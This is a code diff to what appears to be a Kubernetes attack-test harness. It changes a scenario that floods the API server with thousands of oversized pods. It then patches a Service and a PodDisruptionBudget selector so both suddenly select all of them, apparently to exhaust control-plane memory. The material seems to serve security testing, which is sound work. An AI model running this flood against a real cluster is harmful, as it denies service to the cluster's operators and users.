@@ -3,7 +3,7 @@
 import json
 import time
 
-from attacker import PODS, pod_spec
+from attacker import MERGE_PATCH, PODS, pod_spec
 from cluster import MAPS
 
 APPS = "/apis/apps/v1/namespaces/default"
@@ -90,12 +90,16 @@ def unread_objects(attacker):
 
 
 def released_pods(attacker):
-    """A Service and a budget select thousands of pods that are large when decoded. Passes only on nodes with a memory limit."""
+    """A Service and a budget select thousands of pods that are large when decoded."""
     spec = pod_spec(schedulerName="none", containers=[{"name": "c", "image": "i", "env": [{"name": "a"}] * 1000}])
     body = json.dumps({"metadata": {"generateName": "p", "labels": {"a": "r"}}, "spec": spec})
+    budgets = "/apis/policy/v1/namespaces/default/poddisruptionbudgets"
+    # They select nothing yet. They are made first, because a full cluster refuses new objects.
+    attacker.must("POST", CORE + "/services", named("s", spec={"selector": {"a": "none"}, "ports": [{"port": 80}]}))
+    attacker.must("POST", budgets, named("s", spec={"selector": {"matchLabels": {"a": "none"}}, "minAvailable": 1}))
     attacker.repeat(lambda n: attacker.ask("POST", PODS, body), 5000, seconds=16)
-    attacker.must("POST", CORE + "/services", named("s", spec={"selector": {"a": "r"}, "ports": [{"port": 80}]}))
-    attacker.must("POST", "/apis/policy/v1/namespaces/default/poddisruptionbudgets", named("s", spec={"selector": {}, "minAvailable": 1}))
+    attacker.must("PATCH", CORE + "/services/s", {"spec": {"selector": {"a": "r"}}}, MERGE_PATCH)
+    attacker.must("PATCH", budgets + "/s", {"spec": {"selector": {"matchLabels": {"a": "r"}}}}, MERGE_PATCH)
     time.sleep(4)
 
 
